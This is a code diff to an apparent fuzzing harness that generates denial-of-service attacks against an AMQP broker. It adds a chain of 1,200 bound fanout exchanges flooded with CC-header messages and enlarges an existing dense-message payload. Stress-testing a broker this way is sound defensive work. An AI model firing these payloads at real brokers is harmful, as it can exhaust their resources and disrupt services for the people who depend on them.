@@ -12,6 +12,7 @@ import gzip
 import json
 import struct
 from collections.abc import Callable, Iterator
+from itertools import pairwise
 from random import Random
 from typing import NamedTuple
 from urllib.parse import quote
@@ -182,6 +183,18 @@ def _dead_letters() -> Attack:
     return Attack("dense dead letters", [*steps, Send("amqp", AMQP_LOGIN + dense * 20)])
 
 
+def _chain_of_exchanges(length: int = 1_200) -> Attack:
+    names = ["amq.topic", *(f"e{number}" for number in range(length))]
+    exchanges = [{"name": name, "type": "fanout"} for name in names[1:]]
+    bindings = [
+        {"source": source, "destination": to, "destination_type": "exchange", "routing_key": "k"}
+        for source, to in pairwise(names)
+    ]
+    chain = _put("/definitions/fuzz", "POST", exchanges=exchanges, bindings=bindings)
+    messages = b"".join(_publish(headers={"CC": [str(number)]}) for number in range(80))
+    return Attack("a chain of exchanges", [chain, Send("amqp", AMQP_LOGIN + messages)])
+
+
 # AMQP 1.0
 
 
@@ -306,7 +319,7 @@ def _attacks_10() -> Iterator[Attack]:
     dense = Send("amqp", AMQP_LOGIN + _publish(headers={"a": [None] * 8_000}, app_id="a"))
     links = b"".join(_receiver("q", n, f=sql(f"b = {n}" + " " * 4000)) for n in range(100))
     yield Attack("many selectors", [Send("amqp", _login_10() + links), dense])
-    dense = Send("amqp", AMQP_LOGIN + _publish(headers={"x-a": [None] * 8_000}) * 16)
+    dense = Send("amqp", AMQP_LOGIN + _publish(headers={"x-a": [[]] * 2_000}) * 64)
     yield Attack("dense messages", [dense, Send("amqp", _login_10() + _receiver("s"))])
 
 
@@ -491,6 +504,7 @@ def protocol_attacks(seed: int) -> Iterator[Attack]:
     yield from _attacks_10()
     yield from _stream_attacks()
     yield _dead_letters()
+    yield _chain_of_exchanges()
 
 
 # HTTP
